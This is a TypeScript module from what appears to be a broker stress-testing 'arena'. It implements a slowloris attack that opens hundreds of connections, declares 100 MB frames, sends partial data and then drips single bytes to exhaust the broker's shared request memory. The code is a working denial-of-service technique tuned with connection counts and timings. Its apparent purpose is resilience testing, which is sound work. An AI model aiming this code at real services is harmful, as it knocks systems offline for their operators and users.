// Slowloris: declares a large frame, sends part of it, and then sends one byte at a time. The partial frames
// occupy the request memory that all clients share.
import type { Arena } from '../arena.ts';
import type { Attack } from '../attack.ts';
import { Connection } from '../connection.ts';

/** Within socket.request.max.bytes. */
const PROMISED_BYTES = 100_000_000;
const PIECE = Buffer.alloc(1_000_000);
/** Number of concurrent connections, and how much each sends. */
const ROUNDS = [
  { connections: 3, megabytes: 90 },
  { connections: 20, megabytes: 90 },
  { connections: 500, megabytes: 0 },
];
/** A connection stops sending if the broker does not accept a chunk within this time. */
const TAKEN_MS = 1000;
const DRIPS = 10;
const DRIP_MS = 200;

export const drippers: Attack = {
  name: 'slowloris',
  weight: 2,
  short: 1,
  async run(arena) {
    const done: number[] = [];
    for (const round of ROUNDS) {
      if (arena.over) break;
      await arena.attempt(() => drip(arena, round));
      done.push(round.connections);
    }
    return `${done.join(', ')} connections`;
  },
};

async function drip(arena: Arena, { connections, megabytes }: (typeof ROUNDS)[0]): Promise<void> {
  const length = Buffer.alloc(4);
  length.writeInt32BE(PROMISED_BYTES);
  const all = await Promise.all(
    Array.from({ length: connections }, async () => {
      const connection = await Connection.open(arena.broker.port);
      await connection.send(length);
      return connection;
    }),
  );
  let sending = all;
  for (let sent = 0; sent < megabytes && sending.length > 0; sent++) {
    const taken = await Promise.all(sending.map((connection) => connection.send(PIECE, TAKEN_MS)));
    sending = sending.filter((_, index) => taken[index]);
  }
  for (let times = 0; times < DRIPS; times++) {
    await new Promise((resolve) => setTimeout(resolve, DRIP_MS));
    // Skip the blocked connections, whose bytes would only queue up in this process.
    for (const connection of sending) void connection.send(PIECE.subarray(0, 1));
  }
  const amount = `${connections} connections, ${megabytes} MB of ${PROMISED_BYTES / 1e6} MB each`;
  await arena.judge({ api: 'none', where: 'partial frames', amount });
  for (const connection of all) connection[Symbol.dispose]();
}
